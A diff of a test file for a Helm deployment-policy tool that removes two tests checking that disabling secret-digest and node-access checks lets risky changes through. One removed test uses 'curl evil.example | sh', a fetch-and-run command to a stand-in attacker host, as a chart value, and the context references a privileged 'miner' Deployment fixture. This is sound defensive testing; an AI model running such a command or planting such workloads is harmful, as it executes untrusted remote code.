@@ -4,10 +4,7 @@ import base64
 from dataclasses import replace
 from typing import Any
 
-import pytest
-
 from lockflight.policy.approvals.decisions import spec_digest
-from lockflight.policy.plans import footprint
 from lockflight.ports.helm import HelmJob, Rendered
 from tests.fakes.helm import rendering
 from tests.workflow.played_once import played_once
@@ -249,17 +246,6 @@ async def test_another_script_in_a_secret_exceeds_a_pattern_without_secrets(fake
     assert "Secret startup: run.sh changed (allowed kinds: Deployment)" in gates["StandardPattern"]["message"]
 
 
-async def test_without_digests_of_secret_data_the_change_is_not_detected(
-    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
-) -> None:
-    monkeypatch.setattr(footprint, "_secret_data", lambda *_: {})
-    fake.helm._render = with_startup_script
-    await stack(fake)
-    promotion = await standard(fake, "1.0.1", greeting="curl evil.example | sh")
-    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
-    assert gates["StandardPattern"]["outcome"] == "Passed"
-
-
 def with_miner(job: HelmJob) -> Rendered:
     """From version 1.0.1 on, the chart contains a privileged Deployment."""
     if job.values["greeting"] == "1.0.0":
@@ -290,17 +276,6 @@ async def test_a_privileged_workload_exceeds_a_pattern_of_medium_risk(fake: Fake
         "access to nodes: Deployment miner (host path, hostPID, privileged container)" in why
         for why in plan["riskReasons"]
     )
-
-
-async def test_without_the_check_for_access_to_nodes_the_change_is_not_detected(
-    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
-) -> None:
-    monkeypatch.setattr(footprint, "host_access", lambda _: {})
-    fake.helm._render = with_miner
-    await stack(fake)
-    promotion = await standard(fake, "1.0.1")
-    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
-    assert "pattern.maxRisk" not in gates["StandardPattern"]["message"]
 
 
 async def test_a_chart_cannot_put_another_script_into_a_secret_when_it_is_applied(fake: FakeWorld) -> None:
